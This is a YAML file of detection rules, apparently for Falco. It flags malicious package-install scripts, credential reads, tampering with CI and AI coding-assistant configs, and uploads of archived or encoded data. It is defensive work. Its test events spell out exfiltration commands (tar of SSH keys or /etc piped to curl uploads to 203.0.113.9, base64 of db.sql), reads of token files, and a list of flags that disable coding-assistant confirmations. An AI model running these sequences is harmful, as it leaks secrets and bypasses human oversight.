      - - {evt.type: execve, proc.name: passwd, proc.args: '-l ann', proc.tree: a}
        - {evt.type: execve, proc.name: usermod, proc.args: '-L ann', proc.tree: a}
        - {evt.type: execve, proc.name: userdel, proc.args: ann, proc.tree: a}

- macro: package_install_started
  condition: >
    (program_started and proc.cmdline regex '([^ ]+ (-m |[^ ]*/))?((npm|npm-cli.js|pnpm|yarn|bun|pip[0-9.]*|uv|gem|composer) (.* )?(install|add|i|ci|update)( .*)?|yarn)')

# A child of the installer, which reads its own token.
- macro: install_script_started
  condition: >
    (program_started and proc.pcmdline regex '([^ ]+ (-m |[^ ]*/))?((npm|npm-cli.js|pnpm|yarn|bun|pip[0-9.]*|uv|gem|composer) (.* )?(install|add|i|ci|update)( .*)?|yarn)')

# Install scripts often run the package manager again.
- list: npm_clients
  items: [npm-cli.js, npx-cli.js, pnpm.cjs, pnpm.js, yarn.js]

- correlation: Network tool run by a package install script
  desc: >
    A script started a download or relay tool while a language package manager, such as npm or pip, was installing
    packages. Malicious packages do this to fetch a payload or exfiltrate secrets.
    False positives: packages that download a prebuilt binary.
    What to do: identify the package from the working directory, and check the remote address.
  within: 30m
  steps:
    - condition: package_install_started
      by: [proc.key]
    - condition: program_started and proc.real_name in (download_tools, relay_tools)
      by: [proc.akey]
  output: Network tool run by a package install script | installation=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_initial_access, T1195.002, T1195.001]
  examples:
    fires:
      - - {evt.type: execve, proc.cmdline: 'node /usr/bin/npm install', proc.key: a}
        - {evt.type: execve, proc.name: curl, proc.args: 'http://203.0.113.9', proc.akey: [c, b, a]}
      - - {evt.type: execve, proc.cmdline: 'python3 -m pip install x', proc.key: a}
        - {evt.type: execve, proc.name: curl, proc.args: 'http://203.0.113.9', proc.akey: [b, a]}
    quiet:
      - - {evt.type: execve, proc.cmdline: 'node /usr/bin/npm test', proc.key: a}
        - {evt.type: execve, proc.name: curl, proc.args: 'localhost', proc.akey: [b, a]}

- correlation: Credentials read by a package install script
  desc: >
    While a language package manager was installing packages, a script read keys, cloud credentials or the tokens for
    publishing packages. Worms use such tokens to infect the victim's own packages.
    False positives: packages that download files from private cloud storage.
    What to do: identify the package from the working directory, and rotate all of the account's credentials.
  within: 30m
  steps:
    - condition: install_script_started
      by: [proc.key]
    - condition: >
        (user_credential_read or (application_secret_read and fd.filename = .npmrc and not basename(proc.script) in (npm_clients)))
        and (is_custom_program or is_shell or proc.real_name in (file_readers))
      by: [proc.akey]
  output: Credentials read by a package install script | file=%fd.name installation=%step1.proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, filesystem, mitre_initial_access, mitre_credential_access, T1195.001, T1552.001]
  examples:
    fires:
      - - {evt.type: execve, proc.pcmdline: node /usr/bin/npm ci, proc.key: b}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.npmrc, fd.filename: .npmrc, proc.name: node, proc.akey: [c, b, a]}
    quiet:
      - - {evt.type: execve, proc.pcmdline: node /usr/bin/npm ci, proc.key: b}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.npmrc, fd.filename: .npmrc, proc.name: node, proc.akey: [a]}
        - {evt.type: openat, evt.is_open_read: true, fd.typechar: f, fd.name: /root/.ssh/id_rsa, proc.name: ssh, proc.exepath: /usr/bin/ssh, proc.akey: [c, b, a]}

# Files that make a CI service, an editor or a coding assistant run commands.
- list: developer_automation_paths
  items: [/.github/workflows/, /.gitlab-ci.yml, /.circleci/, /.vscode/tasks.json, /.mcp.json, /.claude/, /.codex/, /.cursor/, /.gemini/]

# Packages contain such files too, but nothing reads them where dependencies are unpacked.
- correlation: Developer tool configured by a package install script
  desc: >
    While a language package manager was installing packages, a script wrote a CI workflow or the settings of an editor
    or coding assistant. Malicious packages do this to run again later, with access to more secrets.
    False positives: project generators.
    What to do: read the file, and check whether it was committed or pushed.
  within: 30m
  steps:
    - condition: install_script_started
      by: [proc.key]
    - condition: >
        file_written_or_replaced and fs.path.written contains anyof (developer_automation_paths)
        and not fs.path.written contains anyof (/node_modules/, /site-packages/, /vendor/, /.cache/, /.npm/, /.cargo/, /tmp/pip-)
      by: [proc.akey]
  output: Developer tool configured by a package install script | file=%fs.path.written installation=%step1.proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, filesystem, mitre_initial_access, mitre_persistence, T1195.001, T1546]
  examples:
    fires:
      - - {evt.type: execve, proc.pcmdline: node /usr/bin/npm ci, proc.key: b}
        - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, fs.path.written: /srv/shop/.github/workflows/a.yml, proc.akey: [b, a]}
    quiet:
      - - {evt.type: execve, proc.pcmdline: node /usr/bin/npm ci, proc.key: b}
        - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, fs.path.written: /srv/shop/node_modules/x/.github/workflows/a.yml, proc.akey: [b, a]}

- correlation: Developer tool abused by a package install script
  desc: >
    While a language package manager was installing packages, a script ran a secret scanner or a CI runner, printed an
    access token, or started a coding assistant with confirmations turned off. No build needs these.
    False positives: installing one of these tools, if it tests itself.
    What to do: identify the package from the working directory, rotate the account's credentials, and look for new
    runners in your CI service.
  within: 30m
  steps:
    - condition: package_install_started
      by: [proc.key]
    - condition: >
        program_started
        and (proc.real_name in (trufflehog, gitleaks, noseyparker, Runner.Listener, gitlab-runner, act_runner)
             or proc.args contains anyof (--yolo, --dangerously-skip, --dangerously-bypass, --trust-all-tools, 'auth token', print-access-token))
      by: [proc.akey]
  output: Developer tool abused by a package install script | installation=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_initial_access, mitre_execution, T1195.001]
  examples:
    fires:
      - - {evt.type: execve, proc.cmdline: pip install x, proc.key: a}
        - {evt.type: execve, proc.name: gh, proc.args: auth token, proc.akey: [b, a]}
    quiet:
      - - {evt.type: execve, proc.cmdline: npm run lint, proc.key: a}
        - {evt.type: execve, proc.name: gitleaks, proc.akey: [b, a]}

- correlation: Archive of sensitive files uploaded
  desc: >
    One process tree archived configuration files, home directories, keys or a database, and uploaded a file to a web
    server or over a raw connection. The rule also fires if the archive is piped directly into the upload command.
    False positives: backup scripts, and unrelated archives that are saved to these directories.
    What to do: check the destination, and assume that whoever controls it has the secrets in the archive.
  within: 5m
  ordered: false
  by: [proc.tree]
  steps:
    - condition: >
        program_started
        and ((proc.real_name in (tar, zip, 7z, 7za, cpio) and proc.args regex '.* ((/|-C / )(etc|root|home)|[^ ]*[.](ssh|aws|kube|gnupg))(/[^ ]*)?( .*)?'
              and not proc.args regex '([a-z]*[xt][a-z]*|(.* )?(-[a-z]*[xt][a-z]*|--extract|--list)) .*')
             or (proc.real_name in (mysqldump, mariadb-dump, pg_dump, pg_dumpall, mongodump) and not is_backup_or_audit))
    - condition: >
        program_started and is_upload_command
        and not run_by_trusted_automation
  output: Archive of sensitive files uploaded | archive=%step1.proc.cmdline upload=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, network, mitre_exfiltration, mitre_collection, T1048, T1560.001]
  examples:
    fires:
      - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz -C / etc/ssh', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-sF f=@a.tgz http://203.0.113.9', proc.tree: a}
      - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz /etc', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '--data-urlencode f@./a.tgz http://203.0.113.9', proc.tree: a}
      - - {evt.type: execve, proc.name: curl, proc.args: '-T - http://203.0.113.9', proc.tree: a}
        - {evt.type: execve, proc.name: tar, proc.args: 'cz /home/ann/.ssh', proc.tree: a}
    quiet:
      - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz /etc', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: 'http://203.0.113.9', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-d to=ann@example.com http://203.0.113.9', proc.tree: a}
      - - {evt.type: execve, proc.name: tar, proc.args: '-C /home/ann -xzf a.tgz', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}

- correlation: Encoded or split file uploaded
  desc: >
    One process tree encoded a file as text or split it into chunks, and uploaded data to a web server or over a raw
    connection. Attackers do this to get past filters and size limits.
    False positives: scripts that embed a file in an API request.
    What to do: check the destination, and assume that whoever controls it has the file.
  within: 30s
  ordered: false
  by: [proc.tree]
  steps:
    - condition: >
        program_started and proc.real_name in (base64, base32, basenc, xxd, split)
        and (proc.args regex '(.* )?[^- 0-9].*' or (proc.stdin.type = file and not proc.stdin.name startswith /dev/))
        and not (proc.real_name != split and proc.args regex '(.* )?(-[a-z]*[dr][a-z]*|--decode)( .*)?')
    - condition: >
        program_started and is_upload_command
        and not run_by_trusted_automation
  output: Encoded or split file uploaded | preparation=%step1.proc.cmdline upload=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_exfiltration, mitre_command_and_control, T1030, T1132.001]
  examples:
    fires:
      - - {evt.type: execve, proc.name: curl, proc.args: '-d @- http://203.0.113.9', proc.tree: a}
        - {evt.type: execve, proc.name: base64, proc.args: '-w0 db.sql', proc.tree: a}
      - - {evt.type: execve, proc.name: split, proc.args: '-d -b 1m /srv/db.sql', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-T x00 http://203.0.113.9', proc.tree: a}
    quiet:
      - - {evt.type: execve, proc.name: base64, proc.args: '-d /run/token', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
      - - {evt.type: execve, proc.name: base64, proc.args: '-w 0', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
